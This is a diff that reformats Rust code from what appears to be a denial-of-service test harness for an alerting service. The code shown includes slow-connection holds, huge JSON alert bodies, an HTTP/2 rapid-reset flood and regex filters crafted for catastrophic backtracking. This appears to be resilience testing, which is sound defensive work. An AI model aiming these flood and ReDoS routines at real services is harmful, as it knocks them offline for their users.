@@ -74,8 +74,11 @@ impl Attack {
             }
             Self::Slow => hands_of(60).for_each(|(number, to)| {
                 let body = post(32 << 20);
-                let begin =
-                    if number % 2 == 0 { &b"GET /-/ready HTTP/1.1\r\nx: "[..] } else { body.as_bytes() };
+                let begin = if number % 2 == 0 {
+                    &b"GET /-/ready HTTP/1.1\r\nx: "[..]
+                } else {
+                    body.as_bytes()
+                };
                 hands.spawn(hold(to, Bytes::copy_from_slice(begin), true));
             }),
             Self::HalfOpen => hands_of(20).for_each(|(_, to)| drop(hands.spawn(half_open(to)))),
@@ -146,8 +149,9 @@ async fn huge(address: String, number: usize) {
     // Made once: the attacker's own work must not keep the others from theirs.
     let dump = "x".repeat(30_000_000);
     for round in (0..20).cycle() {
-        let begin =
-            format!(r#"[{{"labels":{{"alertname":"Huge","n":"{number}-{round}"}},"annotations":{{"dump":""#);
+        let begin = format!(
+            r#"[{{"labels":{{"alertname":"Huge","n":"{number}-{round}"}},"annotations":{{"dump":""#
+        );
         let end = r#""}}]"#;
         let head = post(begin.len() + dump.len() + end.len());
         if let Ok(mut connection) = TcpStream::connect(&address).await {
@@ -209,15 +213,18 @@ async fn resets(address: String) {
         };
         let (mut answers, mut requests) = connection.into_split();
         let reader =
-            tokio::spawn(async move { while matches!(answers.read(&mut [0; 4096]).await, Ok(1..)) {} });
+            tokio::spawn(
+                async move { while matches!(answers.read(&mut [0; 4096]).await, Ok(1..)) {} },
+            );
         let preface = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(4, 0, 0, &[])].concat();
         let mut is_open = requests.write_all(&preface).await.is_ok();
         for batch in 0..10_000 {
             let streams = (batch * 100..batch * 100 + 100).map(|number| 2 * number + 1);
-            let frames =
-                streams.flat_map(|id| [frame(1, 5, id, HEAD), frame(3, 0, id, &[0, 0, 0, 8])].concat());
+            let frames = streams
+                .flat_map(|id| [frame(1, 5, id, HEAD), frame(3, 0, id, &[0, 0, 0, 8])].concat());
             let pings = (0..100).flat_map(|_| frame(6, 0, 0, &[0; 8]));
-            is_open = is_open && requests.write_all(&frames.chain(pings).collect::<Vec<u8>>()).await.is_ok();
+            is_open = is_open
+                && requests.write_all(&frames.chain(pings).collect::<Vec<u8>>()).await.is_ok();
             if !is_open {
                 break;
             }
@@ -249,7 +256,8 @@ async fn filters(address: String) {
         let count = fastrand::usize(10..990);
         let patient = format!(r#"v=~".*a[abc]{{{count}}}d.*""#);
         for query in [&large[..], &[("filter", patient.as_str())]] {
-            let url = url::Url::parse_with_params(&format!("http://{address}/api/v2/alerts"), query);
+            let url =
+                url::Url::parse_with_params(&format!("http://{address}/api/v2/alerts"), query);
             drop(client.get(url.expect("a URL")).send().await);
         }
         pause().await;
